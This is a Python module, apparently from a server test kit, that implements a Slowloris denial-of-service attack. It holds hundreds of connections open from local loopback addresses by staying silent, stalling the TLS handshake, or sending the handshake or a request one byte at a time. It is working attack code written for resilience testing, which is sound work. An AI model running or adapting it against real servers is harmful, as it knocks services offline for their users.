"""A Slowloris attack: unauthenticated clients that hold many connections to a server open.

The clients connect from ten loopback addresses. A connection sends nothing, stalls in the TLS handshake, or sends
the handshake one byte at a time. Given the server's CA, a fourth kind completes the handshake and sends a request
one byte at a time. Closed connections are reopened.

Use the class directly, or run the attack as a separate process, whose priority can be lowered:

    python -m testkit.network.slowloris HOST PORT CONNECTIONS_PER_ADDRESS CA
"""

from __future__ import annotations

import asyncio
import ssl
import sys
from contextlib import suppress
from typing import Final, Self

ADDRESSES: Final = 10
CONNECTIONS_PER_ADDRESS: Final = 60  # Per address.
PAUSE_SECONDS: Final = 0.5
# The start of a TLS ClientHello.
_HANDSHAKE: Final = b"\x16\x03\x01\x02\x00\x01\x00\x01\xfc\x03\x03" + bytes(200)
_SILENT, _PARTIAL_HANDSHAKE, _SLOW_HANDSHAKE, _SLOW_REQUEST = range(4)


class Slowloris:
    """An async context manager that runs the attack until it exits."""

    def __init__(
        self,
        host: str,
        port: int,
        connections_per_address: int = CONNECTIONS_PER_ADDRESS,
        tls: ssl.SSLContext | None = None,
    ) -> None:
        self._server = host, port
        self._connections_per_address = connections_per_address
        self._tls = tls
        self._tasks: list[asyncio.Task[None]] = []
        self.opened = 0
        self.closed_by_server = 0

    async def __aenter__(self) -> Self:
        kinds = 4 if self._tls else 3
        self._tasks = [
            asyncio.create_task(self._hold(f"127.0.0.{10 + number % ADDRESSES}", number // ADDRESSES % kinds))
            for number in range(ADDRESSES * self._connections_per_address)
        ]
        return self

    async def __aexit__(self, *_: object) -> None:
        for task in self._tasks:
            task.cancel()
        await asyncio.gather(*self._tasks, return_exceptions=True)

    async def _hold(self, address: str, kind: int) -> None:
        tls = self._tls if kind == _SLOW_REQUEST else None
        while True:
            with suppress(OSError, TimeoutError):
                reader, writer = await asyncio.open_connection(
                    *self._server, local_addr=(address, 0), ssl=tls, ssl_handshake_timeout=10 if tls else None
                )
                self.opened += 1
                try:
                    await self._stall(reader, writer, kind)
                finally:
                    writer.transport.abort()
            await asyncio.sleep(PAUSE_SECONDS)

    async def _stall(self, reader: asyncio.StreamReader, writer: asyncio.StreamWriter, kind: int) -> None:
        """Misbehave according to `kind`, and then wait until the server closes the connection."""
        if kind == _PARTIAL_HANDSHAKE:
            writer.write(_HANDSHAKE)
        elif kind in (_SLOW_HANDSHAKE, _SLOW_REQUEST):
            data = _HANDSHAKE if kind == _SLOW_HANDSHAKE else b"G" * len(_HANDSHAKE)
            for byte in data:
                writer.write(bytes([byte]))
                await asyncio.sleep(PAUSE_SECONDS)
                if reader.at_eof() or reader.exception() is not None:
                    break
        try:
            await reader.read()
        finally:
            if reader.at_eof() or reader.exception() is not None:
                self.closed_by_server += 1


async def _main(host: str, port: str, connections_per_address: str, ca: str) -> None:
    async with Slowloris(
        host, int(port), int(connections_per_address), ssl.create_default_context(cafile=ca)
    ):
        await asyncio.Event().wait()


if __name__ == "__main__":
    asyncio.run(_main(*sys.argv[1:5]))
